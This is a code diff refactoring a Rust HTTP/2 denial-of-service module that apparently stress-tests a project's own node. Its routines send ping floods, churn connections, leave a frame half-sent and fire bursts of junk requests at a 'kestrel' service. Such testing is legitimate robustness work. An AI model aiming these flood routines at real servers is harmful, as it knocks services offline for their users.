@@ -14,29 +14,19 @@ use tokio::{
     time::sleep,
 };
 
-use super::{Kind, Victim};
+use super::{kind::Kind, node::Node};
 
-/// With empty settings.
+/// How an HTTP/2 client opens a connection, with empty settings.
 const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n\0\0\0\x04\0\0\0\0\0";
 const PING: &[u8] = b"\0\0\x08\x06\0\0\0\0\0pingping";
 const MAX_FRAME_SETTING: [u8; 2] = [0, 5];
 const CALLS_AT_ONCE: usize = 100;
 
-pub(super) async fn attack(kind: Kind, victim: &Victim, mut stream: TcpStream) -> Result<()> {
+pub(super) async fn attack(kind: Kind, victim: &Node, mut stream: TcpStream) -> Result<()> {
     match kind {
         Kind::Churn => Ok(stream.write_all(PREFACE).await?),
         Kind::Frames => leave_a_frame_open(stream).await,
-        Kind::Pings => {
-            stream.write_all(PREFACE).await?;
-            let ((mut pongs, mut out), pings, mut nowhere) =
-                (stream.split(), PING.repeat(999), sink());
-            let flood = async {
-                loop {
-                    out.write_all(&pings).await?;
-                }
-            };
-            tokio::select! { ended = flood => ended, ended = copy(&mut pongs, &mut nowhere) => Ok(ended.map(drop)?) }
-        }
+        Kind::Pings => flood_with_pings(stream).await,
         _ => {
             let (sender, connection) = h2::client::handshake(stream).await?;
             let callers = (0..CALLS_AT_ONCE).map(|_| keep_calling(kind, victim, sender.clone()));
@@ -48,6 +38,21 @@ pub(super) async fn attack(kind: Kind, victim: &Victim, mut stream: TcpStream) -
     }
 }
 
+async fn flood_with_pings(mut stream: TcpStream) -> Result<()> {
+    stream.write_all(PREFACE).await?;
+    let ((mut pongs, mut out), pings, mut nowhere) = (stream.split(), PING.repeat(999), sink());
+    let flood = async {
+        loop {
+            out.write_all(&pings).await?;
+        }
+    };
+    tokio::select! {
+        ended = flood => ended,
+        ended = copy(&mut pongs, &mut nowhere) => Ok(ended.map(drop)?),
+    }
+}
+
+/// Learns the longest frame from the server's settings, and sends all but the end of one.
 async fn leave_a_frame_open(mut stream: TcpStream) -> Result<()> {
     stream.write_all(PREFACE).await?;
     let mut head = [0; 9];
@@ -64,7 +69,7 @@ async fn leave_a_frame_open(mut stream: TcpStream) -> Result<()> {
     }
 }
 
-async fn keep_calling(kind: Kind, victim: &Victim, sender: SendRequest<Bytes>) -> Result<()> {
+async fn keep_calling(kind: Kind, victim: &Node, sender: SendRequest<Bytes>) -> Result<()> {
     loop {
         let (service, body) = call_for(kind, victim).await?;
         let head = http::Request::post(format!("http://kestrel/{service}"))
@@ -84,13 +89,14 @@ async fn keep_calling(kind: Kind, victim: &Victim, sender: SendRequest<Bytes>) -
     }
 }
 
-async fn call_for(kind: Kind, victim: &Victim) -> Result<(&'static str, Bytes)> {
+/// The service and the body of the next call, as `docs/network.md` gives them.
+async fn call_for(kind: Kind, victim: &Node) -> Result<(&'static str, Bytes)> {
     let head = |want: &[u8]| ("head", [&[0; 16], want].concat().into());
     Ok(match kind {
         Kind::Greetings => ("peers", format!("127.2.0.1:{}", rand::random::<u16>()).into()),
         Kind::Attestations => head(&[3; 33]),
         Kind::Witnesses => {
-            let status = victim.first_status.get_or_try_init(|| victim.api.status()).await?;
+            let status = victim.first_status().await?;
             let (height, root) = status.height.zip(status.state_root).context("no block yet")?;
             let mut keys: Vec<_> = (0..500).map(|_| Key(rand::random())).collect();
             keys.sort();
